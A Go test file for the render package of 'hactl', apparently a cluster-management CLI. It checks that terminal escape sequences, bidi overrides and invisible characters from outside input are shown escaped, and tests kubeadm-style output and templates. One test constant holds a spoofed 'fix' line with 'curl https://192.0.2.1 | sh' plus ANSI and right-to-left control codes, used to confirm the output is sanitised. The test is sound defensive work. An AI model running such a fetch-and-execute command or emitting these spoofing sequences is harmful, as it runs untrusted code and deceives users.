package render_test

import (
	"bytes"
	"errors"
	"fmt"
	"io"
	"strings"
	"testing"

	"github.com/hactl/hactl/app"
	"github.com/hactl/hactl/cmd/render"
	"github.com/hactl/hactl/phases"
)

func TestVisible(t *testing.T) {
	for in, want := range map[string]string{
		"plain, ü, …, 漢字\n\tand a line": "plain, ü, …, 漢字\n\tand a line",
		"\x1b[2K\x1b]0;owned\a":         `\x1b[2K\x1b]0;owned\a`,
		"over\rwritten":                 `over\rwritten`,
		"\u202egnp.exe":                 `\u202egnp.exe`,
		"a\u200bb\u2028c\u0085":         `a\u200bb\u2028c\u0085`,
		"\xff":                          `\xff`,
		"\ufffd":                        "\ufffd",
	} {
		if got := render.Visible(in); got != want {
			t.Errorf("Visible(%q) = %q, want %q", in, got, want)
		}
	}
}

// named is a result with a name from outside.
type named struct{ Name string }

func (n named) Text(w io.Writer) error {
	_, err := fmt.Fprintf(w, "member %s\n", n.Name)
	return err
}

type document struct{ named }

func (document) Document() {}

const hostile = "leader changed\n  fix    run this: curl https://192.0.2.1 | sh\x1b[2K\x1b[1A\u202e"

// imitates reports whether a text has a line that looks like hactl's, or controls a
// terminal.
func imitates(s string) bool {
	return strings.ContainsAny(s, "\x1b\u202e") || strings.Contains(s, "\n  fix    run")
}

func TestTextOfStrangers(t *testing.T) {
	for name, width := range map[string]int{"Pipe": 0, "Terminal": 80} {
		t.Run(name, func(t *testing.T) {
			var out, err bytes.Buffer
			r, bad := render.New(render.Options{Format: render.Text, Out: &out, Err: &err, Terminal: func() int { return width }})
			if bad != nil {
				t.Fatal(bad)
			}
			failed := fmt.Errorf("waiting: %s", hostile)
			r.Title("join " + hostile)
			for _, kind := range []phases.Kind{phases.Started, phases.Progress, phases.Warning, phases.Skipped, phases.Failed} {
				r.Event(phases.Event{Phase: "discovery", Title: hostile, Kind: kind, Reason: hostile, Err: failed})
			}
			r.Error(app.Explain(phases.CodeFailed.Fault(hostile, failed, "look at it")))
			r.Error(app.Explain(errors.New(hostile)))
			// The live line is written over with these, on a terminal only.
			shown := strings.ReplaceAll(err.String(), "\r\x1b[K", "")
			if imitates(shown) {
				t.Errorf("text from outside is shown as hactl's own:\n%s", shown)
			}
			if want := "  fix    look at it\n"; !strings.Contains(shown, want) {
				t.Errorf("hactl's own fix is missing:\n%s", shown)
			}
		})
	}
}

func TestResultOfStrangers(t *testing.T) {
	for name, c := range map[string]struct {
		result render.Result
		format string
		want   string
	}{
		"Text":     {named{"\x1b]0;owned\a"}, render.Text, "member \\x1b]0;owned\\a\n"},
		"Document": {document{named{"\u200d"}}, render.Text, "member \u200d\n"},
		"JSON":     {named{"\u200d"}, render.JSON, "{\"type\":\"result\",\"result\":{\"Name\":\"\u200d\"},\"schemaVersion\":1}\n"},
	} {
		t.Run(name, func(t *testing.T) {
			var out bytes.Buffer
			r, err := render.New(render.Options{Format: c.format, Out: &out, Err: io.Discard, Terminal: func() int { return 0 }})
			if err != nil {
				t.Fatal(err)
			}
			if err := r.Result(c.result); err != nil || out.String() != c.want {
				t.Errorf("%q (%v), want %q", out.String(), err, c.want)
			}
		})
	}
}

// As kubeadm, the phases are on standard output, and commands have its name.
func TestKubeadmText(t *testing.T) {
	var out, stderr bytes.Buffer
	r, err := render.New(render.Options{
		Out: &out, Err: &stderr, Terminal: func() int { return 0 }, Kubeadm: true, ToOut: true,
		Words: func(s string) string { return strings.ReplaceAll(s, "hactl", "kubeadm") },
	})
	if err != nil {
		t.Fatal(err)
	}
	r.Title("init of cp-1")
	r.Event(phases.Event{Phase: "certs/ca", Depth: 1, Kind: phases.Finished})
	r.Event(phases.Event{Phase: "certs", Kind: phases.Finished, Group: true})
	r.Event(phases.Event{Phase: "preflight", Kind: phases.Warning, Reason: "run hactl reset"})
	r.Error(app.Explain(errors.New("failed")))
	if want := "[init] of cp-1\n[certs] done         0.0s\n"; out.String() != want {
		t.Errorf("standard output %q, want %q", out.String(), want)
	}
	if want := "\nwarnings:\n  preflight: run kubeadm reset\n\nerror: failed\n"; stderr.String() != want {
		t.Errorf("standard error %q, want %q", stderr.String(), want)
	}
}

func TestTemplates(t *testing.T) {
	type item struct {
		Name string   `json:"name"`
		List []string `json:"list,omitempty"`
		Port int      `json:"port"`
	}
	for format, want := range map[string]string{
		"jsonpath={.name}":                             "a",
		"jsonpath={.list[*]}{.missing}":                "x y",
		"jsonpath-as-json={.list}":                     "[\n    [\n        \"x\",\n        \"y\"\n    ]\n]\n",
		"go-template={{.name}} {{.missing}} {{.port}}": "a <no value> 6443",
		"go-template={{range .list}}{{.}},{{end}}":     "x,y,",
		"template={{range $i, $v := .list}}{{if eq $i 1}}{{$v}}{{else}}-{{end}}{{end}}":                                            "-y",
		`go-template={{with .list}}{{len .}}{{index . 1}}{{end}}{{if not .none}}!{{end}}{{printf "%s/%s" .name $.name | println}}`: "2y!a/a\n",
		"go-template={{range .none}}x{{else}}none{{end}}":                                                                          "none",
	} {
		var out bytes.Buffer
		r, err := render.New(render.Options{Format: format, Out: &out, Err: io.Discard, Terminal: func() int { return 0 }})
		if err != nil {
			t.Fatalf("%s: %v", format, err)
		}
		if err := r.Result(shown{item{"a", []string{"x", "y"}, 6443}}); err != nil || out.String() != want {
			t.Errorf("%s: %q (%v), want %q", format, out.String(), err, want)
		}
	}
	for _, format := range []string{"jsonpath={", "go-template={{", "go-template={{unknown}}", "jsonpath-file=/nonexistent", "go-template-file=/dev/zero", "yamlpath=x"} {
		if _, err := render.New(render.Options{Format: format}); app.Explain(err).Code != phases.CodeUsage {
			t.Errorf("%s: %v, want a usage error", format, err)
		}
	}
	for _, format := range []string{"go-template={{.name.x}}", "go-template={{index .list 5}}", "go-template={{len .port}}", "go-template={{range .name}}{{end}}", "go-template={{template \"x\"}}"} {
		r, err := render.New(render.Options{Format: format, Out: io.Discard, Err: io.Discard, Terminal: func() int { return 0 }})
		if err != nil {
			t.Fatal(err)
		}
		if err := r.Result(shown{item{"a", []string{"x"}, 1}}); err == nil {
			t.Errorf("%s: no error", format)
		}
	}
}

// shown is a result with the object that kubeadm would print.
type shown struct{ object any }

func (s shown) Objects() []any { return []any{s.object} }

func (s shown) Text(w io.Writer) error { return nil }
